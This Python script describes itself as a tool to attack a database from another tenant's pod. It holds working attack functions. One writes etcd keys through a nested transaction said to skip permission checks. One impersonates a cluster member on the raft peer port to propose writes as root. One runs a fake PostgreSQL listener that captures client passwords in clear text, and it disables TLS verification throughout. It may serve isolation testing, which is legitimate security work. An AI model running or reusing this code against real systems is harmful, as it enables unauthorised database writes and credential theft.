"""Attack a database from the Pod of a stranger.

This program reads a line of JSON. In that line, ``attack`` is the name of a function of this file, and the other keys
are its arguments. ``pem`` is a certificate with its key, or empty. The program prints what it has achieved.
"""

from __future__ import annotations

import base64
import json
import select
import socket
import ssl
import struct
import sys
import tempfile
from contextlib import suppress
from http.client import HTTPConnection, HTTPException, HTTPResponse, HTTPSConnection

_SECONDS = 5
_SSL_REQUEST, _GSS_REQUEST = 80877103, 80877104


def make_context(protocol: ssl._SSLMethod, pem: str) -> ssl.SSLContext:
    """Return a TLS context that verifies no peer, and shows the certificate in ``pem`` if there is one."""
    context = ssl.SSLContext(protocol)
    context.check_hostname, context.verify_mode = False, ssl.CERT_NONE
    if pem:
        with tempfile.NamedTemporaryFile("w") as file:
            file.write(pem)
            file.flush()
            context.load_cert_chain(file.name)
    return context


def send(address: str, path: str, pem: str, body: bytes | None = None, **headers: str) -> HTTPResponse:
    """Send an HTTP request with TLS, or without TLS if that fails, and return the response.

    The request is a POST if it has a body, and a GET otherwise. Underscores in the names of ``headers`` become hyphens.
    """
    method, context = "GET" if body is None else "POST", make_context(ssl.PROTOCOL_TLS_CLIENT, pem)
    names = {name.replace("_", "-"): value for name, value in headers.items()}
    with suppress(OSError, HTTPException):
        secure = HTTPSConnection(address, timeout=_SECONDS, context=context)
        secure.request(method, path, body, names)
        return secure.getresponse()
    plain = HTTPConnection(address, timeout=_SECONDS)
    plain.request(method, path, body, names)
    return plain.getresponse()


def put_in_nested_transaction(pem: str, host: str, key: str) -> None:
    """Try to write a key to etcd in a nested transaction, and print the HTTP status.

    etcd does not check the permissions for a nested transaction.
    """
    put = {"request_put": {"key": base64.b64encode(key.encode()).decode(), "value": "eA=="}}
    body = json.dumps({"success": [{"request_txn": {"success": [put]}}]}).encode()
    print(send(f"{host}:2379", "/v3/kv/txn", pem, body).status)


def encode(number: int, value: int | bytes) -> bytes:
    """Return the field with this number and value in the wire format of Protocol Buffers."""

    def encode_number(rest: int) -> bytes:
        return bytes([rest]) if rest < 128 else bytes([rest & 127 | 128]) + encode_number(rest >> 7)

    if isinstance(value, int):
        return encode_number(number << 3) + encode_number(value)
    return encode_number(number << 3 | 2) + encode_number(len(value)) + value


def propose_as_member(pem: str, host: str, key: str) -> None:
    """Pose as a member on the peer port of etcd, and propose to write a key in the name of the user root.

    Prints the HTTP status of each attempt.
    """
    answer = send(f"{host}:2380", "/members", pem)
    cluster, ids = answer.getheader("X-Etcd-Cluster-ID", ""), [each["id"] for each in json.load(answer)]
    header = encode(1, 4711) + encode(2, b"root") + encode(3, 2**30)
    request = encode(100, header) + encode(4, encode(1, key.encode()) + encode(2, b"x"))
    versions = {"X_Server_Version": "3.6.0", "X_Min_Cluster_Version": "3.0.0"}
    for receiver in ids:  # the server does not say which of the members it is
        message = encode(1, 2) + encode(2, receiver) + encode(3, ids[-1]) + encode(7, encode(4, request))
        print(send(f"{host}:2380", "/raft", pem, message, X_Etcd_Cluster_ID=cluster, **versions).status)


def ask_for_password(connection: socket.socket, pem: str) -> bytes:
    """Pose as a PostgreSQL that asks a client for its password in clear text, and return the client's answer.

    The client's request for TLS is accepted if ``pem`` has a certificate, and refused otherwise.
    """
    while (code := struct.unpack("!ii", connection.recv(1000)[:8])[1]) in (_SSL_REQUEST, _GSS_REQUEST):
        has_tls = bool(pem) and code == _SSL_REQUEST
        connection.sendall(b"S" if has_tls else b"N")
        if has_tls:
            connection = make_context(ssl.PROTOCOL_TLS_SERVER, pem).wrap_socket(connection, server_side=True)
    connection.sendall(b"R" + struct.pack("!ii", 8, 3))
    return connection.recv(1000)[5:-1]


def read_request(connection: socket.socket, pem: str) -> bytes:
    """Return the beginning of the HTTP request on this connection, or no bytes if it has no readable request.

    Without a certificate in ``pem``, only a request without TLS can be read.
    """
    if pem:
        connection = make_context(ssl.PROTOCOL_TLS_SERVER, pem).wrap_socket(connection, server_side=True)
    request = connection.recv(4000)
    return request if b" HTTP/1." in request else b""


def pretend_to_be_member(pem: str, ports: list[int]) -> None:
    """Listen on these ports like a member, and print what each connection reveals.

    Each line is a JSON list with the port and the revealed text: a password on port 5432, and an HTTP request on the
    other ports. Ends when each port has had three connections, or after 120 seconds without a connection.
    """
    servers = {socket.create_server(("", port)): port for port in ports}
    counts = dict.fromkeys(ports, 0)
    while min(counts.values()) < 3 and (ready := select.select([*servers], [], [], 120)[0]):
        for server in ready:
            port = servers[server]
            counts[port] += 1
            revealed = b""
            with server.accept()[0] as connection, suppress(OSError, struct.error):
                connection.settimeout(_SECONDS)
                revealed = ask_for_password(connection, pem) if port == 5432 else read_request(connection, pem)
            print(json.dumps([port, revealed.decode(errors="replace")]), flush=True)


if __name__ == "__main__":
    options = json.loads(sys.stdin.readline())
    try:
        globals()[options.pop("attack")](**options)
    except (OSError, HTTPException, ValueError) as problem:
        print("ended:", repr(problem))
